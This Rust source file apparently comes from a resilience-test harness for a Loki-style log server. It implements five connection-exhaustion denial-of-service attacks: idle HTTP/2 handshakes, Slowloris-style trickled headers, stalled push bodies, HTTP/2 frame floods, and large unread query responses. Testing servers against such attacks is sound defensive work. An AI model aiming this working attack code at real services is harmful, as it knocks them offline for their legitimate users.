//! Connections that do little or nothing, and so keep others out.

use std::io::{Read as _, Write as _};
use std::net::TcpStream;
use std::thread::sleep;
use std::time::{Duration, Instant};

use anyhow::{Context, Result};

use super::Attack;
use super::target::{ATTACKER, Target};

/// The attacks of this module.
pub(super) const ATTACKS: &[Attack] = &[
    Attack { name: "connections-idle-http2", config: FEW_CONNECTIONS, run: idle_http2 },
    Attack { name: "connections-half-heads", config: FEW_CONNECTIONS, run: half_heads },
    Attack { name: "connections-stalled-bodies", config: FEW_CONNECTIONS, run: stalled_bodies },
    Attack { name: "connections-unread-bodies", config: "", run: unread_bodies },
    Attack { name: "connections-unread-answers", config: "", run: unread_answers },
];

const FEW_CONNECTIONS: &str = "
server: {http_listen_conn_limit: 100}
";

/// The time for which others have to live with an attack.
const DURATION: Duration = Duration::from_secs(4);

/// The beginning of every connection with HTTP/2, and an empty frame of settings.
const HTTP2: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";

/// Connections that say that they speak HTTP/2, and then nothing.
fn idle_http2(target: &Target) -> Result<()> {
    let _idle = open(target, 105, HTTP2)?;
    sleep(DURATION);
    Ok(())
}

/// Heads of requests that come byte by byte and have no end.
fn half_heads(target: &Target) -> Result<()> {
    let mut halves = open(target, 105, b"GET /loki/api/v1/labels HTTP/1.1\r\nX-Long: ")?;
    let start = Instant::now();
    while start.elapsed() < DURATION {
        for half in &mut halves {
            // The server may have closed it, and then the attacker comes again.
            if half.write_all(b"x").is_err() {
                *half = target.connect()?;
            }
        }
        sleep(Duration::from_millis(100));
    }
    Ok(())
}

/// Pushes whose bodies do not come.
fn stalled_bodies(target: &Target) -> Result<()> {
    let head = format!(
        "POST /loki/api/v1/push HTTP/1.1\r\nHost: localhost\r\nX-Scope-OrgID: {ATTACKER}\r\n\
         Content-Type: application/json\r\nContent-Length: 1000\r\n\r\n{{"
    );
    let _stalled = open(target, 105, head.as_bytes())?;
    sleep(DURATION);
    Ok(())
}

/// Pushes over HTTP/2 that send as much as they may before somebody reads it.
fn unread_bodies(target: &Target) -> Result<()> {
    let mut connections = open(target, 60, HTTP2)?;
    for connection in &mut connections {
        // The server says how much it takes.
        let _ = connection.read(&mut [0; 1024]);
        connection.set_write_timeout(Some(Duration::from_millis(100))).context("failed to set a timeout")?;
        for stream in 0..50 {
            let id = 2 * stream + 1;
            // An error means that the server takes no more.
            let _ = connection.write_all(&frame(1, 4, id, &push_headers()));
            for _ in 0..4 {
                let _ = connection.write_all(&frame(0, 0, id, &[b' '; 16 << 10]));
            }
        }
    }
    sleep(DURATION);
    Ok(())
}

/// Large answers that nobody takes.
fn unread_answers(target: &Target) -> Result<()> {
    let line = "x".repeat(200_000);
    for _ in 0..4 {
        target.push(&[line.as_str(); 10])?;
    }
    let question = format!(
        "GET /loki/api/v1/query_range?query=%7Bapp%3D%22x%22%7D&limit=10 HTTP/1.1\r\nHost: localhost\r\n\
         X-Scope-OrgID: {ATTACKER}\r\n\r\n"
    );
    let mut unread = Vec::new();
    for _ in 0..20 {
        unread.extend(open(target, 8, question.as_bytes())?);
        sleep(DURATION / 20);
    }
    Ok(())
}

/// Opens connections that begin in the same way.
fn open(target: &Target, count: usize, beginning: &[u8]) -> Result<Vec<TcpStream>> {
    (0..count)
        .map(|_| {
            let mut connection = target.connect()?;
            connection.write_all(beginning).context("failed to send")?;
            Ok(connection)
        })
        .collect()
}

/// Returns the headers of a push, each of them spelled out.
fn push_headers() -> Vec<u8> {
    let mut headers = vec![0x83, 0x86];
    for (name, value) in [
        (":path", "/loki/api/v1/push"),
        (":authority", "localhost"),
        ("x-scope-orgid", ATTACKER),
        ("content-type", "application/json"),
        ("content-length", "10000000"),
    ] {
        headers.extend(
            [&[0, name.len() as u8][..], name.as_bytes(), &[value.len() as u8], value.as_bytes()].concat(),
        );
    }
    headers
}

/// Returns a frame of HTTP/2.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = (payload.len() as u32).to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}
